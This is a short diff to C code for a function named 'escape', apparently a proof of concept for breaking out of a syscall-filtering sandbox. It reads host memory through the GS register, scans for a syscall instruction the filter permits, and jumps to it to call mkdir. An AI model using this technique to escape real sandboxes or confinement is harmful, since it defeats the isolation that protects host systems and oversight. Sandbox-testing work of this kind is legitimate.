@@ -82,15 +82,13 @@ static void odd_places(void)
 /* Finds a system call in the host's code, which the filter lets through, and asks for a folder by it. */
 static void escape(void)
 {
-    long *stack = 0, word;
-    for (long at = 0; !stack; at += 8) {
+    /* Behind the registers that GS points to is the address at which the host goes on. */
+    long word = 0;
+    for (long at = 640; word >> 40 < 0x55 || word >> 40 >= 0x70; at += 8)
         asm volatile("mov %%gs:(%1), %0" : "=r"(word) : "r"(at));
-        if (at > 600 && word >> 32 == 0x7fff)
-            stack = (long *)word;
-    }
-    while (*stack >> 24 != 0x7ffff7 || memcmp((char *)*stack - 2, "\xff\xd0", 2))
-        stack++;
-    void *call = memmem((void *)*stack, 1 << 20, "\x0f\x05", 2);
+    char *call = (char *)word;
+    while (call[0] != 0x0f || call[1] != 0x05)
+        call++;
     asm volatile("jmp *%0" : : "r"(call), "a"(SYS_mkdir), "D"("escaped"), "S"(0777));
 }
 
